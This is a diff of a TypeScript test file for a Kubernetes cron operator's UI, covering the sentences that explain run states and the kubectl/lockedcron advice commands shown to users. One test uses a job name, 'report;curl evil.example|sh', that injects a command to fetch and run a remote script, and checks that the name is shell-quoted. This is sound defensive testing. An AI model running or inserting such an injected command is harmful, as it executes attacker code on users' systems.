@@ -2,6 +2,7 @@ import { afterAll, beforeAll, describe, expect, it, vi } from "vitest";
 import { Reason } from "../../src/api/reasons.ts";
 import type { LockedCronJob, LockedCronJobSpec } from "../../src/api/types.ts";
 import { STATES, type Run } from "../../src/ui/runs/run.ts";
+import { commandOf } from "../../src/client/view/actions.ts";
 import { adviceFor } from "../../src/ui/why/advice.ts";
 import { causeOf, sentenceOf, type Asked } from "../../src/ui/why/explain.ts";
 import { factsOf } from "../../src/ui/why/facts.ts";
@@ -19,6 +20,9 @@ function asked(run: Partial<Run>, spec: Partial<LockedCronJobSpec> = {}, object?
     timeZone: "UTC",
   };
 }
+
+const commandsOf = (about: Asked): string[] =>
+  adviceFor(about).actions.map((action) => commandOf(about.object, action));
 
 const ready = (reason: string, message: string, status: "True" | "False" = "True") => ({
   ...aLockedCronJob(),
@@ -45,18 +49,18 @@ describe("a run is explained in one sentence", () => {
       }),
     ],
     [
-      "The run of Thu 1 Jan, 12:00 failed after 1 h: it ran longer than `lock.atMostSeconds` (1 h), and was stopped.",
+      "The run of Thu 1 Jan, 12:00 failed after 1 h: it ran longer than lock.atMostSeconds (1 h), and was stopped.",
       asked(
         { state: "Failed", reason: Reason.AtMostExceeded, seconds: 3_600 },
         { lock: { atMostSeconds: 3_600 } },
       ),
     ],
     [
-      "The backfill of Thu 1 Jan, 12:00 was stopped after 5 s: a newer run replaced it, because `concurrencyPolicy` is `Replace`.",
+      "The backfill of Thu 1 Jan, 12:00 was stopped after 5 s: a newer run replaced it, because concurrencyPolicy is Replace.",
       asked({ state: "Stopped", reason: Reason.Replaced, seconds: 5, manual: "backfill" }),
     ],
     [
-      "The run of Thu 1 Jan, 12:00 did not start: mutex team/db was held by Job load-1 of team/load; the run gave up after 1 h, as lock.waitSeconds says.",
+      "The run of Thu 1 Jan, 12:00 did not start. The operator says: mutex team/db is held by Job load-1 of team/load; gave up after 3600 s, as lock.waitSeconds says",
       asked({
         reason: Reason.MutexBusy,
         message:
@@ -64,19 +68,18 @@ describe("a run is explained in one sentence", () => {
       }),
     ],
     [
-      "The run of Thu 1 Jan, 12:00 did not start: another run held mutex db. A run waits for `lock.waitSeconds` (1 h), then it is missed.",
+      "The run of Thu 1 Jan, 12:00 did not start: another run held the mutex, or others held all slots of the semaphore. A run waits for lock.waitSeconds (1 h), then it is missed.",
       asked({ reason: Reason.MutexBusy }, { lock: { mutexes: ["db"], waitSeconds: 3_600 } }),
     ],
     [
-      "3 runs up to Thu 1 Jan, 12:00 did not start: only the latest one starts late.",
+      "3 runs up to Thu 1 Jan, 12:00 did not start: several runs were late, and only the latest starts. Or another request replaced it in the annotation.",
       asked({
         reason: Reason.Superseded,
         count: 3,
-        message: `3 runs from ${at(NOON - 2 * HOUR)} to ${at(NOON)} were missed: only the latest one starts late. Set catchUp.policy to All to start each of them`,
       }),
     ],
     [
-      "The run of Thu 1 Jan, 12:00 was skipped: Job report-1 was still active.",
+      `The run of Thu 1 Jan, 12:00 was skipped. The operator says: run ${at(NOON)} was missed: Job report-1 is still active`,
       asked({
         state: "Skipped",
         reason: Reason.JobAlreadyActive,
@@ -104,7 +107,7 @@ describe("a run is explained in one sentence", () => {
       { ...asked({ state: "Running" }), trouble: "pod report-1-x is terminating", isEnding: true },
     ],
     [
-      "The run of Thu 1 Jan, 12:00 is being stopped: Job report-1 is replaced by the run of Thu 1 Jan, 13:00.",
+      `The run of Thu 1 Jan, 12:00 is being stopped: Job report-1 is replaced by run ${at(NOON + HOUR)}.`,
       asked({
         state: "Running",
         reason: Reason.Replaced,
@@ -121,21 +124,21 @@ describe("a run is explained in one sentence", () => {
       }),
     ],
     [
-      "The run of Thu 1 Jan, 12:00 waits: Job report-1 has not ended. The run before it will not start: only the newest one waits.",
+      "The run of Thu 1 Jan, 12:00 waits: Job report-1 is still active. The run before it will not start: only the newest one waits.",
       asked({
         state: "Waiting",
         reason: Reason.JobAlreadyActive,
-        message: `run ${at(NOON)} waits until Job report-1 has ended`,
+        message: "Job report-1 is still active",
         count: 2,
       }),
     ],
     [
-      "The run of Thu 1 Jan, 12:00 waits: the operator begins with it in a moment.",
+      "The run of Thu 1 Jan, 12:00 waits: the operator begins with it in a moment",
       asked({ state: "Waiting", reason: Reason.Due }),
     ],
     ["The next run starts on Thu 1 Jan, 13:00.", asked({ state: "Planned", tick: NOON + HOUR })],
     [
-      "The next run is due on Thu 1 Jan, 12:00, but no run of the cluster starts until Thu 1 Jan, 14:00: an administrator has paused all of them.",
+      `The next run is due on Thu 1 Jan, 12:00, but no run of the cluster starts until ${at(NOON + 2 * HOUR)}: an administrator has paused all of them`,
       asked(
         { state: "Planned" },
         {},
@@ -150,7 +153,7 @@ describe("a run is explained in one sentence", () => {
       asked({ state: "Planned", reason: Reason.Suspended }, { suspend: true }),
     ],
     [
-      "No run starts since Thu 1 Jan, 12:00: as many runs in a row have failed as `pauseAfterFailures` (2) says. No scheduled run starts.",
+      "No run starts since Thu 1 Jan, 12:00: as many runs in a row have failed as pauseAfterFailures (2) says. No scheduled run starts.",
       asked({ state: "Planned", reason: Reason.PausedAfterFailures }, { pauseAfterFailures: 2 }),
     ],
   ])("%s", (sentence, run) => {
@@ -162,18 +165,18 @@ it("a run waits because no replica of the operator works", () => {
   const object = { ...aLockedCronJob(), status: { nextScheduleTime: at(NOON - HOUR) } };
   const run = asked({ state: "Waiting", tick: NOON - HOUR }, {}, object);
   expect(sentenceOf(run)).toBe(
-    "The run of Thu 1 Jan, 11:00 waits: no replica of the operator is active for this namespace.",
+    `The run of Thu 1 Jan, 11:00 waits: overdue since ${at(NOON - HOUR)} (60m): no replica of the operator is active for this namespace`,
   );
-  expect(adviceFor(run)?.command).toContain("kubectl get pods");
+  expect(commandsOf(run).join()).toContain("kubectl get pods");
 });
 
 it("every reason makes a sentence in every state, and names no unknown value", () => {
   for (const state of STATES) {
     for (const reason of Object.values(Reason)) {
       const run = asked({ state, reason });
-      const text = [sentenceOf(run), adviceFor(run)?.text ?? ""].join(" ");
+      const text = [sentenceOf(run), adviceFor(run).text ?? ""].join(" ");
       expect(text).toMatch(/^(?:The|No) .*[.:] ?/);
-      expect(text).not.toMatch(/undefined|NaN|\]\(|\.\.|: :/);
+      expect(text).not.toMatch(/undefined|NaN|\]\(|`|\.\.|: :/);
     }
   }
 });
@@ -181,7 +184,7 @@ it("every reason makes a sentence in every state, and names no unknown value", (
 it("a command to copy has no part that a shell would run", () => {
   const object = aLockedCronJob({ suspend: true }, { name: "report;curl evil.example|sh" });
   const run = asked({ state: "Planned", reason: Reason.Suspended }, {}, object);
-  expect(adviceFor(run)?.command).toBe("lockedcron resume 'report;curl evil.example|sh' -n team");
+  expect(commandsOf(run).join()).toBe("lockedcron resume 'report;curl evil.example|sh' -n team");
 });
 
 it("the facts have the time zone of the job, and how late the run was beside its jitter", () => {
@@ -217,15 +220,15 @@ it("a run that never started has the cause of its pod", () => {
     message,
   } as const;
   expect(sentenceOf({ object: aLockedCronJob(), run, now: NOON })).toMatch(
-    /failed, because its pod did not start: ErrImagePull: no such image\.$/,
+    `failed. The operator says: ${message}`,
   );
 });
 
 it.each<[Partial<Run>, string | RegExp]>([
-  [{ state: "Failed", reason: "DeadlineExceeded" }, "it ran longer than `activeDeadlineSeconds`"],
+  [{ state: "Failed", reason: "DeadlineExceeded" }, "it ran longer than activeDeadlineSeconds"],
   [{ state: "Failed", reason: "BackoffLimitExceeded", exitCode: 127 }, /^Exit code 127: /],
   [{ state: "Failed", reason: "BackoffLimitExceeded" }, "BackoffLimitExceeded"],
-  [{ state: "Missed", message: "mutex a/b is held by Job c-1" }, "mutex a/b was held by Job c-1"],
+  [{ state: "Missed", message: "mutex a/b is held by Job c-1" }, "mutex a/b is held by Job c-1"],
 ])("the table of runs has the cause of %o", (run, cause) => {
   expect(causeOf(asked(run))).toMatch(cause);
 });
@@ -234,9 +237,9 @@ it("the advice for pods that do not start is for the run that has them", () => {
   const { status, ...rest } = ready(Reason.PodsPending, "", "False");
   const among = (activeCount: number) =>
     asked({ state: "Running" }, {}, { ...rest, status: { ...status, activeCount } });
-  expect(adviceFor(among(1))?.text).toContain("Job template");
-  expect(adviceFor(among(2))).toBeUndefined();
-  expect(adviceFor({ ...among(2), trouble: "Unschedulable" })?.text).toContain("Job template");
+  expect(adviceFor(among(1)).text).toContain("Job template");
+  expect(adviceFor(among(2))).toEqual({ actions: [] });
+  expect(adviceFor({ ...among(2), trouble: "Unschedulable" }).text).toContain("Job template");
 });
 
 it("the facts of a manual run say who asked, and what was changed", () => {
